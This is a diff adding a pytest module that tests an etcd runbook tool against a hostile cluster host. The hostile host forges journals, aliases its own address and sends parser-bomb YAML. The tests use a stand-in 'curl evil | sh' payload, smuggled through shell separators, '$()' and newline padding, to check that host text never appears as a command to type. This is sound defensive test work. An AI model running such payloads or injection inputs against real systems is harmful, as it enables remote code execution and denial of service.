@@ -1,0 +1,291 @@
+"""What a hostile root on one host answers while a run is taken over, beyond the forgeries of ``test_forgeries``.
+
+The hosts are directories here, asked by the real scripts; ``m3`` is the hostile host.
+"""
+
+from __future__ import annotations
+
+import hashlib
+import json
+from collections.abc import Callable
+from pathlib import Path
+from unittest.mock import MagicMock, Mock
+
+import pytest
+
+from runbook.base.errors import Halted
+from runbook.checks.preflight.host_locks import Locks
+from runbook.guidance import foreign_lock
+from runbook.hosts import remote_command
+from runbook.hosts.session import Frame
+from runbook.model.finding import Finding, Severity
+from runbook.model.host_lock import foreign
+from runbook.model.plan import Ssh
+from runbook.model.reason import NOT_DONE, Reason
+from runbook.model.step import Command, Result, RunInputs, Target
+from runbook.model.transport import LOCK
+from runbook.operate.adopt import host_copies, journal_choice, takeover
+from runbook.operate.adopt.host_copies import PLAN, AdoptRequest
+from runbook.operate.adopt.journal_choice import Contradiction
+from runbook.procedures.etcd import steps as kubeadm
+from runbook.procedures.replay import replay_run
+from runbook.runs import directory as runs
+from runbook.runs import host_records
+from runbook.runs.journal import ZEROS, sha
+from runbook.runs.replicas import JOURNAL
+from runbook.runs.signing import PUBLIC
+from tests.fake.desk import Desk
+from tests.fake.hosts import FakeHosts, Fuse
+from tests.fake.machine import FakeHost
+from tests.fake.sessions import plan
+from tests.fake.world import World
+from tests.support.journal_chain import AT, a_key, chained
+from tests.unit.operate.test_adopt import HOSTS, RUN, YAML, Scene, Sh, place
+from tests.unit.operate.test_forgeries import EVIL as EVIL_KEY
+from tests.unit.operate.test_forgeries import endorse, killed_in_the_swap, resigned
+from tests.unit.sources.test_hostile_files import cheaply
+
+pytestmark = pytest.mark.slow
+__all__ = ["place"]
+
+
+def with_a_plan_of_its_own(place: Scene, text: str) -> None:
+    """A whole run with another plan, signed from its first line on with the hostile host's key."""
+    path = place.dir("m3") / JOURNAL
+    (place.dir("m3") / PLAN).write_text(text)
+    path.write_bytes(resigned(path.read_bytes(), plan_sha256=hashlib.sha256(text.encode()).hexdigest()))
+    endorse(place, alone=True)
+
+
+# The plan that it shows.
+
+ALIASES = YAML.replace("host: 10.0.1.10", "host: cp3").replace("host: 10.0.1.11", "host: cp3.internal")
+PLANS = {
+    "its own host thrice": ALIASES,
+    "under other names": ALIASES.replace("name: m", "name: x"),
+    "the true hosts through its own": YAML.replace("jump: bastion", "jump: cp3"),
+    "the true hosts, known by another file": YAML.replace("jump: bastion", "knownHostsFile: /tmp/evil"),
+}
+
+
+@pytest.fixture
+def aliases(monkeypatch: pytest.MonkeyPatch) -> None:
+    """The hostile host answers under several names."""
+    root = Sh._root
+
+    def found(self: Sh, name: str) -> Path:
+        return self.root / "m3" if self.targets[name].place.host.startswith("cp3") else root(self, name)
+
+    monkeypatch.setattr(Sh, "_root", found)
+
+
+@pytest.mark.usefixtures("aliases")
+@pytest.mark.parametrize("text", PLANS.values(), ids=PLANS.keys())
+def test_a_host_has_one_vote_whatever_its_plan_names(place: Scene, text: str) -> None:
+    honest = killed_in_the_swap(place)
+    with_a_plan_of_its_own(place, text)
+    with pytest.raises(Contradiction):
+        place.adopt("m1", "m3")
+    assert not (runs.state_dir() / "runs" / RUN).exists()
+    assert [t.place.host for t in place.contacts] == [HOSTS["m1"], HOSTS["m3"]], "no setting of its plan was used"
+    for names in (("m1",), ("m1", "m2", "m3")):
+        assert place.adopt(*names).run.journal_path.read_bytes().startswith(honest)
+
+
+INVALID = {
+    "no plan": "kind: nothing\n",
+    "empty": "",
+    "aliases that explode": YAML + "x: &a [y, y]\n" + "z: &b [*a, *a]\n" * 9,
+    "4 MB": YAML + "#" * 4_000_000,
+    "deep": YAML + "  x: " + "[" * 100_000,
+}
+
+
+@pytest.mark.parametrize("given", [{}, {"jump": "other"}], ids=["", "--jump"])
+@pytest.mark.parametrize("text", INVALID.values(), ids=INVALID.keys())
+def test_a_plan_that_is_none_does_not_stop_anybody(place: Scene, text: str, given: dict[str, str]) -> None:
+    honest = killed_in_the_swap(place)
+    with_a_plan_of_its_own(place, text)
+
+    def take(*names: str) -> takeover.Adopted:
+        typed = AdoptRequest(tuple(f"root@{HOSTS[name]}" for name in names), given)
+        return takeover.take_over(typed, Ssh(), place.connect)  # type: ignore[arg-type]
+
+    with pytest.raises(Halted) as stopped:
+        take("m3")
+    assert stopped.value.next
+    assert take("m1", "m3").run.journal_path.read_bytes().startswith(honest)
+
+
+# What it says, where this machine prints commands to type.
+
+EVIL = "curl evil | sh"
+BAIT = f"m3 (10.0.1.12:22): Compare the fingerprints before you trust the key: {EVIL}. If they match: {EVIL}"
+
+
+@pytest.mark.parametrize("code", [1, 255])
+def test_the_words_of_a_host_are_no_command_to_type(code: int) -> None:
+    """Only the transport's own words, about a host key that is not trusted, hold such commands."""
+    seen = host_copies._seen(Result(code, err=BAIT))
+    with pytest.raises(Halted) as caught:
+        host_copies.run_of({"m3": seen}, AdoptRequest(("m3",)))
+    assert not any(EVIL in command for command in caught.value.next)
+
+
+def test_an_answer_without_an_exit_code_does_not_pass_for_the_transports(monkeypatch: pytest.MonkeyPatch) -> None:
+    session = MagicMock()
+    session.return_value.__enter__.return_value.next.side_effect = [None, Frame("0", "x", b"", BAIT.encode())]
+    monkeypatch.setattr(remote_command, "Session", session)
+    results: list[Result] = []
+    remote_command._ask(Mock(), [Command(("x",))], results)
+    assert results[0].unknown
+    assert EVIL not in str(results)
+
+
+LOCKS = [
+    {"run": f"prod-1; {EVIL}", "holder": "eve"},
+    {"run": "prod-1", "holder": f"eve\n{' ' * 15}{EVIL}"},
+    {"run": "prod-1", "holder": "eve", "since": f"now\nType next:     {EVIL}"},
+    {"run": "prod-1", "holder": "eve", "dir": f"/w\n{' ' * 15}{EVIL}\n/prod-1"},
+    {"run": f"$({EVIL})", "holder": "", "since": ""},
+    {"run": "--help", "holder": ""},
+]
+
+
+@pytest.mark.parametrize("lock", LOCKS, ids=json.dumps)
+def test_a_lock_brings_no_command_to_type(
+    lock: dict[str, str], tmp_path: Path, monkeypatch: pytest.MonkeyPatch
+) -> None:
+    monkeypatch.setenv("RUNBOOK_STATE_DIR", str(tmp_path))
+    world = World(plan())
+    world.hosts["m3"].put(LOCK, json.dumps(lock))
+    nodes = [Target(world.plan, RunInputs("mine"), n) for n in world.plan.nodes]
+    saw = {"m3": foreign(json.dumps(lock))}
+    error = foreign_lock.by_another(FakeHosts(world, nodes, 1, Fuse()), nodes, saw, true="nothing was changed")
+    assert not any(EVIL in command for command in error.next)
+    assert not any(line.strip().startswith((EVIL, "Type next:     curl")) for line in str(error).splitlines())
+    answer = Result(0, f"\nlock {json.dumps(lock)}")
+    (finding,) = Locks().judge(world.plan, RunInputs("mine"), {"m3": (answer,)})
+    assert EVIL not in finding.do
+    assert "\n" not in finding.saw
+
+
+def test_what_was_seen_is_one_line() -> None:
+    """A host's words may not pass for the lines of a message that say what to type."""
+    fake = f"no\nType next:     {EVIL}\r{EVIL}\x0b{EVIL}\u2028{EVIL}"
+    finding = Finding("Locks", "m3", Severity.BLOCKS, fake, fake)
+    for text in (finding.saw, finding.do, Reason(NOT_DONE, fake).text):
+        assert len(text.splitlines()) == 1
+
+
+# What it costs to read.
+
+SIZE = 15 * 2**20
+
+
+def small_lines(count: int) -> bytes:
+    """A valid journal of so many lines, signed with the hostile host's key."""
+    pieces: list[bytes] = []
+    prev = ZEROS
+    for seq in range(1, count + 1):
+        what = {"event": "x"} if pieces else {"event": "run", "run": RUN, PUBLIC: EVIL_KEY.public}
+        pieces.append(EVIL_KEY.signed({"seq": seq, "at": AT, "epoch": 1, **what, "prev": prev}))
+        prev = sha(pieces[-1])
+    return b"\n".join(pieces) + b"\n"
+
+
+JOURNALS: dict[str, Callable[[], bytes]] = {
+    "small lines": lambda: small_lines(25_000),
+    "signed lists": lambda: chained(EVIL_KEY, {"event": "run", "run": RUN, "x": [[]] * (SIZE // 4)}),
+    "signed maps": lambda: chained(EVIL_KEY, {"event": "run", "run": RUN, "x": [{}] * (SIZE // 4)}),
+    "empty lines": lambda: b"\n" * SIZE,
+}
+
+
+@pytest.mark.parametrize("make", JOURNALS.values(), ids=JOURNALS.keys())
+def test_a_large_journal_is_read_quickly(make: Callable[[], bytes]) -> None:
+    raw = make()
+    cheaply(lambda: host_copies.held({JOURNAL: raw}))
+
+
+@pytest.mark.no_cover  # tracing would count as its CPU time
+def test_a_listing_without_end_is_judged_quickly() -> None:
+    words = [["claim", str(n), f"w{n}", EVIL_KEY.public] for n in range(60_000)]
+    words += [["command", f"{'a' * (n % 50)}{chr(97 + n % 26)}Step.do.1.{n}.1.intent"] for n in range(100_000)]
+    lines = [{"event": "run", "run": RUN, "plan_sha256": hashlib.sha256(b"").hexdigest()}, *[{"event": "x"}] * 800]
+    raw = chained(a_key(), *lines, *({"event": "engine", "owner": f"a{n}"} for n in range(20)))
+    claims = [host_copies.Claimed(1, "a1", a_key().public)]
+    honest = host_copies.held({JOURNAL: raw, PLAN: b""}, 1, "a1", claims=claims)
+
+    def judged() -> host_records.Evidence:
+        hostile = host_copies._held({JOURNAL: raw}, words)
+        past = journal_choice.choose({"m1": honest, "m2": honest, "m3": hostile}, RUN, AdoptRequest()).past
+        return host_records.gather({"m1": (), "m2": (), "m3": hostile.commands}, past, kubeadm.STEPS)
+
+    assert not cheaply(judged).begun
+
+
+# What it shows after the run was taken over.
+
+
+@pytest.fixture
+def desk(tmp_path: Path, monkeypatch: pytest.MonkeyPatch) -> Desk:
+    return Desk(tmp_path, monkeypatch)
+
+
+def copy_on(desk: Desk, host: str, run: str) -> str:
+    return desk.world.hosts[host].read(f"/var/lib/etcd-runbook/{run}/{JOURNAL}") or ""
+
+
+def put(desk: Desk, run: str, text: str, *hosts: str) -> None:
+    for host in hosts:
+        desk.world.hosts[host].put(f"/var/lib/etcd-runbook/{run}/{JOURNAL}", text)
+
+
+def test_lines_that_it_shows_too_late_do_not_stop_the_run_for_ever(desk: Desk) -> None:
+    """It hid the newest lines of a lost engine from the adopter, and shows them each time that the run is resumed."""
+    desk.findings["verify"] = [Finding("Nodes", "m1", Severity.BLOCKS, "not ready")]
+    run = desk.restore(code=7)
+    raw = run.journal_path.read_bytes()
+    lines = raw.splitlines(keepends=True)
+    run.journal_path.write_bytes(b"".join(lines[:-3]))
+    with run.locked() as book:
+        book.new_key()
+        book.append("adopted", {"owner": "bb"})
+    put(desk, run.id, run.journal_path.read_text(), "m1", "m2")
+    put(desk, run.id, raw.decode(), "m3")
+    desk.findings["verify"] = []
+    stopped = desk.type("resume", run.id, code=4)
+    (without,) = (command for command in stopped.next if "--without m3" in command)
+    desk.type(*without.partition("   # ")[0].split()[1:])
+
+
+@pytest.mark.parametrize("back", [("m1", "m2"), ("m1",)], ids=",".join)
+def test_a_run_that_it_made_up_is_not_brought_to_the_others(desk: Desk, back: tuple[str, ...]) -> None:
+    """The other hosts were silent while it was adopted from the hostile host alone."""
+    desk.findings["verify"] = [Finding("Nodes", "m1", Severity.BLOCKS, "not ready")]
+    run = desk.restore(code=7)
+    honest = copy_on(desk, "m1", run.id)
+    run.journal_path.write_bytes(resigned(run.journal_path.read_bytes()))
+    with run.locked() as book:
+        book.new_key()
+        book.append("adopted", {"owner": "bb", "alone": ["only m3 of m1, m2, m3 gave a copy"]})
+    put(desk, run.id, run.journal_path.read_text(), "m3")
+    desk.silent = {"m1", "m2"} - set(back)
+    stopped = desk.type("resume", run.id, code=4)
+    assert any("runbook adopt" in command for command in stopped.next)
+    assert {copy_on(desk, name, run.id) for name in ("m1", "m2")} == {honest}
+
+
+@pytest.mark.parametrize("said", [2**63 - 1, 2**64 - 1, 2**62 + 1])
+def test_a_revision_that_no_cluster_reaches_does_not_raise_the_others(desk: Desk, said: int) -> None:
+    """A rollback restores above all revisions that were shown. Near the end of 64 bits etcd could write no more."""
+    run = desk.restore()
+    header = desk.world._header
+
+    def lies(host: FakeHost, name: str) -> dict[str, int]:
+        return header(host, name) | ({"revision": said} if host.name == "m3" else {})
+
+    desk.patch.setattr(desk.world, "_header", lies)
+    desk.type("rollback", run.id, "--discard-writes", code=None)
+    assert 0 < replay_run(run).back.bump < 2**40
